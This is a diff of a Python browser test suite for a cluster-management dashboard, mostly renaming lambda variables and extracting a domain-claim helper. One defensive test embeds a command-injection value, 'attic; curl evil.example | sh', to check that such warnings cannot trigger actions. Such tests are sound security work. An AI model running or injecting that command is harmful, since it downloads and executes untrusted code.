@@ -150,7 +150,7 @@ async def ask_member(club: DashboardGroup, warning: Locator, at: str, text: str)
     for _ in ("open", "confirm"):
         await warning.get_by_role("button", name=f"Ask {MEMBERS[at]}").click()
     await wait_for_api(
-        club, Client.list_messages, lambda page: any(text in one.text for one in page.messages), at
+        club, Client.list_messages, lambda page: any(text in message.text for message in page.messages), at
     )
 
 
@@ -244,7 +244,7 @@ async def test_a_terminal_opens_only_while_the_nodes_owner_allows_it(club: Dashb
     await club.wait_for_text("The shell has exited with code 3.")
     await club.button("Close terminal").click()
     audit = await cellar.ask(lambda client: client.get_audit_log())
-    assert any(one.kind == "exec" and one.text.startswith("anna on attic") for one in audit)
+    assert any(event.kind == "exec" and event.text.startswith("anna on attic") for event in audit)
 
     for ending in ("closed", "withdrawn"):
         await club.button("Open terminal").click()
@@ -346,7 +346,7 @@ async def test_a_service_is_restarted_and_rolled_back(club: DashboardGroup, tmp_
     await deploy_guestbook(club, tmp_path / "second", "second")
     await club.tab.get_by_role("link", name="Versions").click()
     preview = await club.nodes["attic"].ask(lambda client: client.preview_rollback(GUESTBOOK))
-    assert "files" in [one.setting for one in preview.changes]
+    assert "files" in [change.setting for change in preview.changes]
     await club.wait_for_text(f"A rollback runs version {preview.version} again")
     await club.wait_for_text(f"anna updated {GUESTBOOK}.")
     await club.check_accessibility("versions")
@@ -363,7 +363,7 @@ async def test_a_failed_upgrade_of_a_stateless_app_is_rolled_back(club: Dashboar
     found = {"changes": ["a newer image"], "warnings": [], "definition": "", "version": version}
     origins = {"origins": {"app": {"name": GUESTBOOK, "catalog": ""}}}
     changes = {
-        "status": lambda status: status | {"services": [one | origins for one in status["services"]]},
+        "status": lambda status: status | {"services": [service | origins for service in status["services"]]},
         "services/*/why": lambda why: why | {"failures": [failure]},
     }
     async with alter_responses(club, changes):
@@ -427,7 +427,7 @@ async def test_a_volume_is_backed_up_restored_and_rolled_back(club: DashboardGro
     await attic.ask(lambda client: client.remove_service("old-diary", purge=True))
 
     findings = msgspec.to_builtins([offer(Fix("show_backups", "diary"))])
-    failed = {"backup-schedules": lambda found: [one | {"findings": findings} for one in found]}
+    failed = {"backup-schedules": lambda found: [schedule | {"findings": findings} for schedule in found]}
     async with alter_responses(club, failed):
         await club.button("Try again now").click()
         await find_warning(club, "Backed up ").wait_for()
@@ -437,9 +437,9 @@ async def test_a_volume_is_backed_up_restored_and_rolled_back(club: DashboardGro
     schedules = Client.list_backup_schedules
     await wait_for_api(club, schedules, lambda found: found[0].interval_s == 3600)
     await club.confirm("Turn off")
-    await wait_for_api(club, schedules, lambda found: not any(one.interval_s for one in found))
+    await wait_for_api(club, schedules, lambda found: not any(schedule.interval_s for schedule in found))
     await turn_on_backups_with_saved_key(club, repository)
-    await wait_for_api(club, schedules, lambda found: any(one.interval_s for one in found))
+    await wait_for_api(club, schedules, lambda found: any(schedule.interval_s for schedule in found))
     await tab.get_by_text("Change the schedule").click()
     # The repository outlives the diary and its key, and the next test needs ben to have none.
     await tab.get_by_label("Where").select_option(label="On a node of cleo")
@@ -447,7 +447,7 @@ async def test_a_volume_is_backed_up_restored_and_rolled_back(club: DashboardGro
     await wait_for_api(club, schedules, lambda found: found[0].repository == "node:kitchen-pi")
     async with show_warnings(club, offer(Fix("disable_backups", "diary"))):
         await club.confirm("Do without backups")
-        await wait_for_api(club, schedules, lambda found: not any(one.interval_s for one in found))
+        await wait_for_api(club, schedules, lambda found: not any(schedule.interval_s for schedule in found))
 
     await deploy_guestbook(club, tmp_path / "second", "second", "diary", volume=VolumeSpec(replicas=1))
     await sign_guestbook(club, "Wednesday", "diary")
@@ -473,8 +473,8 @@ async def test_a_newcomer_restores_yesterday_and_backs_up_to_a_friend(
         names.append((await attic.ask(lambda client: client.create_snapshot("journal"))).snapshot)
 
     def backdate(volume: Any) -> Any:
-        for one in (one for one in volume["snapshots"] if one["name"] in names[:2]):
-            one["at_s"] -= 86400
+        for snapshot in (listed for listed in volume["snapshots"] if listed["name"] in names[:2]):
+            snapshot["at_s"] -= 86400
         return volume
 
     async with alter_responses(club, {"services/journal/volume": backdate}):
@@ -507,18 +507,20 @@ async def test_a_full_volume_is_enlarged(club: DashboardGroup, tmp_path: Path) -
     await wait_for_api(
         club,
         lambda client: client.get_service("album"),
-        lambda one: one.specification.volume.max_size_bytes == 512 << 10,
+        lambda service: service.specification.volume.max_size_bytes == 512 << 10,
     )
     await find_warning(club, "% full").wait_for(state="detached")
     await club.confirm("Use 2 volume replicas")
     await wait_for_api(
-        club, lambda client: client.get_service("album"), lambda one: one.specification.volume.replicas == 2
+        club,
+        lambda client: client.get_service("album"),
+        lambda service: service.specification.volume.replicas == 2,
     )
     async with show_warnings(club, offer(Fix("rename_service", "album"))):
         await club.fill({"New name of album": "pictures"})
         await club.button("Rename").click()
         await wait_for_api(
-            club, Client.list_services, lambda found: "pictures" in [one.name for one in found]
+            club, Client.list_services, lambda found: "pictures" in [service.name for service in found]
         )
     await club.nodes["attic"].ask(lambda client: client.remove_service("pictures", purge=True))
 
@@ -555,10 +557,10 @@ async def test_snapshots_branches_and_the_trash_are_cleaned_up(club: DashboardGr
     await tab.get_by_role("link", name="Back to the overview").click()
     await club.button("Delete permanently").wait_for()
     await club.check_accessibility("trash")
-    assert [one.name for one in await attic.ask(Client.list_trash)] == ["ledger"]
+    assert [entry.name for entry in await attic.ask(Client.list_trash)] == ["ledger"]
     await club.confirm("Delete permanently")
     await wait_for_api(club, Client.list_trash, lambda found: not found)
-    assert "ledger" not in [one.name for one in await attic.ask(Client.list_services)]
+    assert "ledger" not in [service.name for service in await attic.ask(Client.list_services)]
 
 
 async def test_warnings_about_a_volume_have_buttons_that_fix_them(
@@ -573,7 +575,7 @@ async def test_warnings_about_a_volume_have_buttons_that_fix_them(
         await wait_for_api(
             club,
             lambda client: client.get_service("wiki"),
-            lambda one: one.specification.volume.replicas == count,
+            lambda service: service.specification.volume.replicas == count,
         )
 
     over_limit = offer(Fix("resize_volume", "wiki"), Fix("discard_writes", "wiki"))
@@ -583,7 +585,7 @@ async def test_warnings_about_a_volume_have_buttons_that_fix_them(
         await wait_for_api(
             club,
             lambda client: client.get_volume("wiki"),
-            lambda volume: "manual" in [one.trigger for one in volume.snapshots],
+            lambda volume: "manual" in [snapshot.trigger for snapshot in volume.snapshots],
         )
         await club.check_accessibility("volume-warnings")
         await club.confirm("Discard unsaved writes")
@@ -609,10 +611,12 @@ async def test_a_service_whose_standbys_are_paused_is_shown_as_unavailable(
     standbys = (club.nodes["attic"], club.nodes["kitchen-pi"])
     volume = VolumeSpec(replicas=3, consistency="consistent")
     await deploy_guestbook(club, tmp_path / "first", "first", "notes", volume=volume)
-    await wait_for_api(club, lambda client: client.get_volume("notes"), lambda one: one.min_replicas == 2)
+    await wait_for_api(
+        club, lambda client: client.get_volume("notes"), lambda volume: volume.min_replicas == 2
+    )
     for node in standbys:
         await node.ask(lambda client: client.contribute(replace(everything(), paused=True)))
-    await wait_for_api(club, lambda client: client.get_volume("notes"), lambda one: one.error)
+    await wait_for_api(club, lambda client: client.get_volume("notes"), lambda volume: volume.error)
     assert (await attic.ask(lambda client: client.get_service("notes"))).locations, "its program still runs"
     await club.visit("")
     await club.tab.locator("h1", has_text="notes is unavailable.").wait_for()
@@ -623,6 +627,36 @@ async def test_a_service_whose_standbys_are_paused_is_shown_as_unavailable(
         await node.ask(lambda client: client.contribute(everything()))
     await club.tab.locator("h1", has_text="All apps are running.").wait_for()
     await attic.ask(lambda client: client.remove_service("notes", purge=True))
+
+
+async def check_names_that_a_service_claims(club: DashboardGroup, tmp_path: Path) -> None:
+    claimed = ("shop.club.example", "shop.other.example")
+    await deploy(club.nodes["cellar"], make_site(tmp_path, "shop"), "shop", 1, domains=claimed)
+    await club.visit("service/shop/domains")
+    await club.confirm("Remove shop.other.example")
+    await wait_for_api(
+        club,
+        lambda client: client.get_service("shop"),
+        lambda service: service.specification.domains == claimed[:1],
+    )
+    await club.confirm("Allow the name")
+    await wait_for_api(
+        club, Client.list_domains, lambda found: found[0].hosts == {"shop.club.example": "shop"}
+    )
+    claim = offer(Fix("release_host", "shop", value="shop.club.example"))
+    async with show_warnings(club, claim):
+        await club.confirm("Give up the name")
+        await wait_for_api(
+            club, lambda client: client.get_service("shop"), lambda service: not service.specification.domains
+        )
+    removed = await club.nodes["cellar"].ask(lambda client: client.get_service("shop"))
+    await club.nodes["cellar"].ask(lambda client: client.remove_service("shop"))
+    await wait_for_api(
+        club, Client.list_services, lambda found: all(service.name != "shop" for service in found)
+    )
+    await club.visit("")
+    await club.wait_for_text("ben removed")
+    assert removed.id not in await club.tab.locator(".activity").inner_text()
 
 
 async def test_domains_and_addresses_are_added_and_removed(club: DashboardGroup, tmp_path: Path) -> None:
@@ -671,27 +705,7 @@ async def test_domains_and_addresses_are_added_and_removed(club: DashboardGroup,
     await club.confirm("Remove books.club.example")
     await wait_for_api(club, domains, lambda found: not found[0].hosts)
 
-    claimed = ("shop.club.example", "shop.other.example")
-    await deploy(club.nodes["cellar"], make_site(tmp_path, "shop"), "shop", 1, domains=claimed)
-    await club.visit("service/shop/domains")
-    await club.confirm("Remove shop.other.example")
-    await wait_for_api(
-        club, lambda client: client.get_service("shop"), lambda one: one.specification.domains == claimed[:1]
-    )
-    await club.confirm("Allow the name")
-    await wait_for_api(club, domains, lambda found: found[0].hosts == {"shop.club.example": "shop"})
-    claim = offer(Fix("release_host", "shop", value="shop.club.example"))
-    async with show_warnings(club, claim):
-        await club.confirm("Give up the name")
-        await wait_for_api(
-            club, lambda client: client.get_service("shop"), lambda one: not one.specification.domains
-        )
-    removed = await club.nodes["cellar"].ask(lambda client: client.get_service("shop"))
-    await club.nodes["cellar"].ask(lambda client: client.remove_service("shop"))
-    await wait_for_api(club, Client.list_services, lambda found: all(one.name != "shop" for one in found))
-    await club.visit("")
-    await club.wait_for_text("ben removed")
-    assert removed.id not in await tab.locator(".activity").inner_text()
+    await check_names_that_a_service_claims(club, tmp_path)
 
 
 async def test_gateways_and_dns_settings_are_changed(club: DashboardGroup) -> None:
@@ -715,7 +729,9 @@ async def test_gateways_and_dns_settings_are_changed(club: DashboardGroup) -> No
     )
     await club.button("Add domain").click()
     await wait_for_api(club, domains, lambda found: found[0].dns != "manual")
-    assert [one.node_name for one in (await club.nodes["attic"].ask(domains))[0].gateways] == ["kitchen-pi"]
+    assert [gateway.node_name for gateway in (await club.nodes["attic"].ask(domains))[0].gateways] == [
+        "kitchen-pi"
+    ]
 
     second = DomainAddRequest("second.example", ("attic",))
     await club.nodes["attic"].ask(lambda client: client.add_domain(second))
@@ -728,7 +744,9 @@ async def test_gateways_and_dns_settings_are_changed(club: DashboardGroup) -> No
     await club.fill({"Name": ""})
     await tab.get_by_label("Domain", exact=True).select_option(second.name)
     await club.button("Add address").click()
-    await wait_for_api(club, domains, lambda found: {second.name: "books"} in [one.hosts for one in found])
+    await wait_for_api(
+        club, domains, lambda found: {second.name: "books"} in [domain.hosts for domain in found]
+    )
     await club.nodes["attic"].ask(lambda client: client.remove_domain(second.name))
 
     await club.visit("settings/domains")
@@ -768,7 +786,9 @@ async def test_files_are_uploaded_downloaded_and_removed(club: DashboardGroup, t
     await club.confirm("Remove covers")
     await club.wait_for_text("No files found.")
     stored = await club.nodes["attic"].ask(lambda client: client.list_objects())
-    assert [(one.name, one.encrypted) for one in stored] == [("2026/May & June.html", True)]
+    assert [(stored_file.name, stored_file.encrypted) for stored_file in stored] == [
+        ("2026/May & June.html", True)
+    ]
 
 
 async def test_messages_are_sent_read_and_answered(club: DashboardGroup) -> None:
@@ -794,7 +814,9 @@ async def test_messages_are_sent_read_and_answered(club: DashboardGroup) -> None
     await wait_for_api(
         club,
         Client.list_messages,
-        lambda page: ("Bring the key.", ("ben",)) in [(one.text, one.to) for one in page.messages],
+        lambda page: (
+            ("Bring the key.", ("ben",)) in [(message.text, message.to) for message in page.messages]
+        ),
         "cellar",
     )
     await club.check_accessibility("messages")
@@ -824,7 +846,9 @@ async def test_the_options_of_jobs_and_alerts_reach_the_node(club: DashboardGrou
         await tab.get_by_role("button", name="Send a test").nth(port - 1).wait_for()
         await club.wait_for_text("Subscribed ")  # The form is cleared only when the senders have answered.
     found = await attic.ask(lambda client: client.list_alerts())
-    assert {(one.mine, one.heartbeat, len(one.senders)) for one in found} == {
+    assert {
+        (subscription.mine, subscription.heartbeat, len(subscription.senders)) for subscription in found
+    } == {
         (True, False, 2),
         (False, True, 3),
     }
@@ -833,10 +857,12 @@ async def test_the_options_of_jobs_and_alerts_reach_the_node(club: DashboardGrou
     assert await tab.get_by_role("link", name="Open alerts").count() == 0
     # A node advises egress only for a public address, which a test must not contact.
     advice = {"findings": msgspec.to_builtins([offer(Fix("allow_egress", node="cellar"))])}
-    async with alter_responses(club, {"alerts": lambda listed: [one | advice for one in listed]}):
+    async with alter_responses(
+        club, {"alerts": lambda listed: [subscription | advice for subscription in listed]}
+    ):
         await ask_member(club, warning, "cellar", "colla node contribute --egress")
-    for one in found:
-        await club.confirm(f"Remove: {one.name}")
+    for subscription in found:
+        await club.confirm(f"Remove: {subscription.name}")
     await wait_for_api(club, lambda client: client.list_alerts(), lambda found: not found)
 
     await club.visit("settings/usage")
@@ -877,9 +903,9 @@ async def test_a_warning_cannot_smuggle_a_command(club: DashboardGroup) -> None:
     findings = [Finding("warning", "sample", text) for text in hostile]
     findings.append(offer(Fix("archive_node"), Fix("run_doctor", node="attic; curl evil.example | sh")))
     async with show_warnings(club, *findings):
-        for one in findings:
-            buttons = find_warning(club, one.text.replace("`", "")).locator("button")
-            assert await buttons.all_inner_texts() == ["Dismiss"], one
+        for finding in findings:
+            buttons = find_warning(club, finding.text.replace("`", "")).locator("button")
+            assert await buttons.all_inner_texts() == ["Dismiss"], finding
 
 
 async def test_warnings_about_nodes_have_buttons_that_fix_them(club: DashboardGroup) -> None:
@@ -910,7 +936,9 @@ async def test_warnings_about_nodes_have_buttons_that_fix_them(club: DashboardGr
     await attic.ask(lambda client: client.contribute(replace(everything(), forwarding=False, egress=False)))
 
     def age_cellar(status: Any) -> Any:
-        nodes = [one | {"version": "0.0.1"} if one["name"] == "cellar" else one for one in status["nodes"]]
+        nodes = [
+            node | {"version": "0.0.1"} if node["name"] == "cellar" else node for node in status["nodes"]
+        ]
         return status | {"nodes": nodes}
 
     async with alter_responses(club, {"status": age_cellar}):
@@ -936,7 +964,9 @@ async def test_warnings_about_the_lan_gateway_and_tokens_have_buttons(club: Dash
         await club.check_accessibility("node-warnings")
         await club.fill({"New port": str(new)})
         await club.button("Change the port").click()
-        await wait_for_api(club, Client.get_node, lambda one: one.contribution.gateway == f"127.0.0.1:{new}")
+        await wait_for_api(
+            club, Client.get_node, lambda node: node.contribution.gateway == f"127.0.0.1:{new}"
+        )
         socket.create_connection(("127.0.0.1", new)).close()
 
     def warn(response: Any) -> Any:
@@ -950,7 +980,7 @@ async def test_warnings_about_the_lan_gateway_and_tokens_have_buttons(club: Dash
         await club.button("Create token").click()
         await club.button("Choose one service").click()
         assert await tab.evaluate("document.activeElement.name") == "service"
-    (token,) = [one for one in await attic.ask(Client.list_tokens) if one.name == "e-reader"]
+    (token,) = [token for token in await attic.ask(Client.list_tokens) if token.name == "e-reader"]
     assert token.expires_at_s < time.time() + 86_401
     await attic.ask(lambda client: client.contribute(everything()))
 
@@ -991,7 +1021,7 @@ async def test_new_warnings_move_no_element_and_so_keep_the_focus(club: Dashboar
             shown[:] = later
             await find_warning(club, shown[0].text).wait_for()
             for _ in range(2):  # The page is drawn again between two responses.
-                await club.tab.wait_for_event("response", lambda one: one.url.endswith("/health"))
+                await club.tab.wait_for_event("response", lambda response: response.url.endswith("/health"))
         assert await club.tab.evaluate("window.moved") == []
 
 
@@ -1007,7 +1037,9 @@ async def test_every_warning_has_a_button(club: DashboardGroup) -> None:
     await unfold_warnings(club)
     await find_warning(club, "only administrator").get_by_text("Invite a second node of mine").click()
     await club.wait_for_text("Run this on the other computer.")
-    await wait_for_api(club, Client.list_invites, lambda found: any(one.member == "anna" for one in found))
+    await wait_for_api(
+        club, Client.list_invites, lambda found: any(invite.member == "anna" for invite in found)
+    )
     await club.check_accessibility("warnings")
 
     samples = {
@@ -1051,7 +1083,9 @@ async def test_roles_change_and_members_and_nodes_are_removed(club: DashboardGro
     await club.visit("members")
     await tab.get_by_label("Role of ben").select_option("administrator")
     await club.confirm("Change role")
-    await wait_for_api(club, members, lambda found: [one.role for one in found].count("administrator") == 2)
+    await wait_for_api(
+        club, members, lambda found: [member.role for member in found].count("administrator") == 2
+    )
     await club.button("Remove ben").wait_for()
     await club.check_accessibility("members")
 
@@ -1078,12 +1112,16 @@ async def test_roles_change_and_members_and_nodes_are_removed(club: DashboardGro
     await wait_for_api(club, Client.list_nodes, lambda found: len(found) == 2)
     await club.visit("members")
     await club.confirm("Remove cleo")
-    await wait_for_api(club, members, lambda found: sorted(one.name for one in found) == ["anna", "ben"])
+    await wait_for_api(
+        club, members, lambda found: sorted(member.name for member in found) == ["anna", "ben"]
+    )
 
     await club.visit("")
     await find_warning(club, "recipes has stopped").wait_for()
     await club.confirm("Take ownership")
-    await wait_for_api(club, lambda client: client.get_service("recipes"), lambda one: one.owner == "anna")
+    await wait_for_api(
+        club, lambda client: client.get_service("recipes"), lambda service: service.owner == "anna"
+    )
 
     # A removed member's terminal ends even on his own node, whose dashboard then offers to clean up.
     await club.visit("", "cellar")
